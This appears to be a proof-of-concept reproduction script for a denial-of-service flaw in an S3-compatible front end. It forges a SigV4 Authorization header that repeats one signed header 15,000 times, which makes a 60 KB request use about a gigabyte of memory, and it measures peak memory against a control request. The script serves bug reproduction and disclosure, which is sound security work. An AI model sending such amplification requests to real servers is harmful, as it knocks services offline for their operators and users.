"""One request of 60 KB, with a forged signature, makes the front allocate about a gigabyte.

Its sender needs only the name of an access key, which every presigned URL shows. It names one long
header 15,000 times in SignedHeaders, and the text to be signed repeats the value each time. The
region `US` goes through the front's own code, and `us-east-1` through that of `s3s`. The control is
a request of the same size that names the header once.
"""

import time
from pathlib import Path

from s3front import brief, main, timestamp

MEMORY_MIB = 32


def forge(scene, region, repeats, value_bytes):
    front, now = scene.front(f"--memory={MEMORY_MIB}MiB"), timestamp()
    headers = {
        "authorization": f"AWS4-HMAC-SHA256 Credential={front.access_key}/{now[:8]}/{region}/s3/"
        f"aws4_request, SignedHeaders={'a;' * repeats}host, Signature={'0' * 64}",
        "x-amz-date": now,
        "x-amz-content-sha256": "UNSIGNED-PAYLOAD",
        "a": "x" * value_bytes,
    }
    began = time.monotonic()
    answer = front.plain("GET", "/videos/a", None, headers)
    took = time.monotonic() - began
    status = Path(f"/proc/{front.process.pid}/status").read_text()
    peak = int(status.split("VmHWM:")[1].split()[0]) // 1024
    print(
        f"Region {region}, named {repeats} times: {brief(answer)} after {took:.2f} s; peak {peak} MiB."
    )
    return peak


def reproduce(scene):
    usual = forge(scene, "US", 1, 60_000)
    peak = max(forge(scene, region, 15_000, 30_000) for region in ["us-east-1", "US"])
    if peak > usual + 2 * MEMORY_MIB:
        return f"One forged request took a front with --memory={MEMORY_MIB}MiB to {peak} MiB."


main(reproduce)
